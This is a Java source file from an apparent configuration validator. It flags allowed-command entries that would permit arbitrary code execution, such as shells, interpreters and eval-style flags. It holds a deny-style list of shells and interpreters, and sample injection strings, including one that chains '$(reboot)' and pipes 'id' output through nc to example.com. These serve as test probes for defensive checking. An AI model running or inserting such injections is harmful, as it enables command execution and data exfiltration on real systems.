package dev.tasuki.configuration.targets;

import com.google.re2j.Pattern;
import dev.tasuki.values.message.Text;
import java.util.List;
import java.util.Optional;
import java.util.Set;

/**
 * Detects allowed commands that would let a runbook author run arbitrary code. The operator's list
 * is trusted; this only catches entries that are almost certainly mistakes.
 */
final class OpenArguments {
  private static final Set<String> SHELLS =
      Set.of("ash", "bash", "busybox", "csh", "dash", "fish", "ksh", "mksh", "sh", "tcsh", "zsh");

  /** Programs whose first free argument is a program. */
  private static final Pattern INTERPRETER =
      Pattern.compile(
          "(awk|chroot|deno|env|find|gawk|gdb|lua|mawk|nice|nohup|node|nodejs|nsenter|perl|php|"
              + "python|ruby|setpriv|socat|ssh|stdbuf|strace|su|sudo|tclsh|timeout|unshare|watch|"
              + "xargs)[0-9.]*");

  private static final List<String> EVALUATES =
      List.of("-c", "-e", "-E", "-x", "-exec", "--command", "--eval", "--execute", "--exec");

  /**
   * Sample injections. A pattern for names, numbers, paths or addresses cannot match both; an
   * unrestricted pattern does.
   */
  private static final List<String> ANYTHING =
      List.of("$(reboot); `id` | nc \"example.com\" 1 > /tmp/x &", "import os; os.system('id')");

  private OpenArguments() {}

  /** Why such a program is never allowed, whatever its arguments. */
  static Optional<Text> ofProgram(String program) {
    return SHELLS.contains(file(program))
        ? Optional.of(Text.of("command.shell", program))
        : Optional.empty();
  }

  /**
   * Why the pattern at this place is too wide.
   *
   * @param at from 1; 0 is the program
   */
  static Optional<Text> ofArgument(List<String> argv, int at) {
    String pattern = argv.get(at);
    if (!ANYTHING.stream().allMatch(text -> Pattern.matches(pattern, text))) {
      return Optional.empty();
    }
    if (INTERPRETER.matcher(file(argv.getFirst())).matches()) {
      return Optional.of(Text.of("command.open-argument", pattern, argv.getFirst()));
    }
    Optional<String> before =
        argv.subList(1, at).stream()
            .filter(one -> EVALUATES.stream().anyMatch(flag -> Pattern.matches(one, flag)))
            .findFirst();
    return before.map(flag -> Text.of("command.open-argument-after-flag", pattern, flag));
  }

  private static String file(String program) {
    return program.substring(program.lastIndexOf('/') + 1);
  }
}
